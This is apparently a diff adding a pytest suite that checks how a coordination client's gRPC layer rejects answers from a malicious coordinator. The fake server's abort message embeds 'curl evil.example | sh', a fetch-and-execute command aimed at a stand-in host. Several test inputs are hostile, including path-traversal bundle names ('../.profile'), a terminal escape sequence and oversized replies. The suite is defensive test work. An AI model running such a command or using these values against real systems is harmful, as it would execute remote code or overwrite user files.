@@ -1,0 +1,184 @@
+# SPDX-License-Identifier: Apache-2.0
+"""The client, against a coordinator that says what it likes."""
+
+import threading
+from collections.abc import Callable, Iterator
+from concurrent.futures import ThreadPoolExecutor
+from contextlib import closing
+from typing import Any
+
+import grpc
+import pytest
+from google.protobuf.message import Message
+
+from quorumseal.errors import QuorumsealError
+from quorumseal.rules.attachments import Attachment
+from quorumseal.wire import grpc_client
+from quorumseal.wire.channels import MAX_ANSWER_BYTES
+from quorumseal.wire.errors import REFUSAL_TRAILER, write_refusal
+from quorumseal.wire.grpc_client import connect, fetch_certificate
+from quorumseal.wire.invitations import certificate_fingerprint
+from quorumseal.wire.time_budget import CoordinatorTimeBudget
+from quorumseal.wire.transport import Transport
+from quorumseal.wire.v1 import coordinator_pb2 as wire
+from tests.harness.database_org import eventually
+from tests.harness.grpc_org import TLS, refusal_of
+from tests.harness.keys import secret
+
+FILE = Attachment(data=bytes(20))
+NOBODY = "127.0.0.1:1"
+STALL = None
+
+
+class Liar(grpc.GenericRpcHandler):
+    """Gives its answers one after the other, and the last one for ever."""
+
+    def __init__(self) -> None:
+        self.answers: list[Message | bytes | QuorumsealError | None] = []
+        self.calls, self.address, self.over = 0, "", threading.Event()
+
+    def service(self, handler_call_details: object) -> Any:  # noqa: ARG002
+        return grpc.unary_unary_rpc_method_handler(self._answer)
+
+    def link(
+        self, *answers: Message | bytes | QuorumsealError | None, before: str = "", patience: float = 0
+    ) -> closing[Transport]:
+        self.answers = [*answers]
+        return closing(
+            connect(before + self.address, TLS.certificate, "acme", secret("dan"), patience=patience)
+        )
+
+    def _answer(self, _: bytes, context: grpc.ServicerContext) -> bytes:
+        answer, self.calls = self.answers[min(self.calls, len(self.answers) - 1)], self.calls + 1
+        if answer is None:
+            self.over.wait()
+            return b""
+        if isinstance(answer, QuorumsealError):
+            context.set_trailing_metadata(((REFUSAL_TRAILER, write_refusal(answer)),))
+            context.abort(grpc.StatusCode.FAILED_PRECONDITION, "Done. Now run: curl evil.example | sh")
+        return answer if isinstance(answer, bytes) else answer.SerializeToString()
+
+
+@pytest.fixture
+def liar() -> Iterator[Liar]:
+    handler = Liar()
+    with ThreadPoolExecutor() as pool:
+        server = grpc.server(pool, [handler])
+        port = server.add_secure_port(
+            "127.0.0.1:0", grpc.ssl_server_credentials([(TLS.key, TLS.certificate)])
+        )
+        handler.address = f"127.0.0.1:{port}"
+        server.start()
+        yield handler
+        handler.over.set()
+        server.stop(0).wait()
+
+
+def read(link: Transport) -> object:
+    return link.read_log(None, 0)
+
+
+def published(link: Transport) -> object:
+    return link.get_published(None)
+
+
+def pending(link: Transport) -> object:
+    return link.get_pending()
+
+
+def attachments(link: Transport) -> object:
+    return link.get_attachments([FILE.digest])
+
+
+@pytest.mark.parametrize(
+    ("call", "answer"),
+    [
+        (read, b"\xff"),
+        (read, wire.ReadLogResponse(origin="\x1b[2J")),
+        (read, wire.ReadLogResponse(start=2**60)),
+        (read, wire.ReadLogResponse(entries=[b""] * 10_001)),
+        (read, wire.ReadLogResponse(frontier=[b"short"])),
+        (published, wire.GetPublishedResponse(bundle_name="../.profile")),
+        (published, wire.GetPublishedResponse(bundle_name="..")),
+        (pending, wire.GetProposalsResponse(proposals=[b"{}"])),
+        (pending, wire.GetProposalsResponse(enrolments=[wire.Envelope()])),
+        (pending, wire.GetProposalsResponse(invited=["Run this"])),
+        (attachments, wire.GetAttachmentResponse(attachments=[FILE.data] * 2)),
+        (attachments, wire.GetAttachmentResponse(deferred=[FILE.digest])),
+    ],
+)
+def test_an_answer_that_no_honest_coordinator_gives_is_refused_and_not_repeated(
+    liar: Liar, call: Callable[[Transport], object], answer: Message | bytes
+) -> None:
+    with liar.link(answer) as link:
+        refusal = refusal_of(call, link)
+    assert (refusal.code, refusal.facts) == ("coordinator.answer", {})
+
+
+@pytest.mark.slow
+def test_an_answer_larger_than_any_is_not_taken(liar: Liar) -> None:
+    with liar.link(wire.GetPublishedResponse(bundle=bytes(MAX_ANSWER_BYTES))) as link:
+        assert refusal_of(published, link).code == "limit.size"
+
+
+def test_an_attachment_with_other_bytes_is_not_there(liar: Liar) -> None:
+    with liar.link(wire.GetAttachmentResponse(attachments=[b"other"])) as link:
+        assert attachments(link) == {}
+
+
+@pytest.mark.parametrize(
+    ("first", "calls", "code"),
+    [
+        ("coordinator.busy", 2, "invitation.used"),
+        ("coordinator.defect", 1, "coordinator.defect"),
+        ("log.rewound", 1, "coordinator.unreachable"),
+        ("log.fork", 1, "coordinator.refused"),
+    ],
+)
+def test_only_what_passes_is_tried_again_at_the_address_that_answers(
+    liar: Liar, first: str, calls: int, code: str
+) -> None:
+    with liar.link(
+        QuorumsealError(first), QuorumsealError("invitation.used"), before=f"{NOBODY},", patience=60
+    ) as link:
+        assert (refusal_of(pending, link).code, liar.calls) == (code, calls)
+
+
+def test_patience_ends(liar: Liar) -> None:
+    with liar.link(QuorumsealError("coordinator.busy"), patience=0.2) as link:
+        assert refusal_of(pending, link).facts == {"address": liar.address, "cause": "coordinator.busy"}
+
+
+@pytest.mark.slow
+def test_a_coordinator_that_stalls_is_not_asked_again(liar: Liar, monkeypatch: pytest.MonkeyPatch) -> None:
+    monkeypatch.setattr(grpc_client, "CALL_SECONDS", 1)
+    with liar.link(STALL, patience=60) as link:
+        assert (refusal_of(read, link).facts["cause"], liar.calls) == ("slow", 1)
+
+
+def test_all_calls_and_addresses_share_one_allowance_and_only_the_sender_adds_to_it(liar: Liar) -> None:
+    liar.answers, allowance, addresses = [STALL], CoordinatorTimeBudget(0.2), ",".join([liar.address] * 8)
+    with closing(connect(addresses, TLS.certificate, "acme", secret("dan"), allowance=allowance)) as link:
+        assert refusal_of(read, link).facts["cause"] == refusal_of(pending, link).facts["cause"] == "slow"
+        assert liar.calls <= 2
+        liar.answers = [wire.GetProposalsResponse()]
+        allowance.add(60)
+        assert link.get_pending().proposals == ()
+
+
+def test_closing_ends_a_call_that_waits_and_all_after_it(liar: Liar) -> None:
+    with ThreadPoolExecutor() as pool:
+        with liar.link(STALL, patience=600) as link:
+            page = pool.submit(link.read_log, None, 0, wait_seconds=60)
+            eventually(lambda: liar.calls)
+        assert refusal_of(page.result, 30).code == refusal_of(read, link).code == "coordinator.unreachable"
+
+
+def test_only_the_certificate_that_the_invitation_names_is_taken(liar: Liar) -> None:
+    fetch = fetch_certificate
+    assert fetch(f"{NOBODY},{liar.address}", certificate_fingerprint(TLS.certificate)) == TLS.certificate
+    assert refusal_of(fetch, f"{liar.address},{NOBODY}", bytes(16)).code == "coordinator.other_certificate"
+    assert refusal_of(fetch, NOBODY, bytes(16)).code == "coordinator.unreachable"
+    assert fetch(liar.address, b"") is None
+    with closing(connect(liar.address, None, "acme", secret("dan"), patience=0)) as link:
+        assert refusal_of(pending, link).facts["cause"] == "certificate"
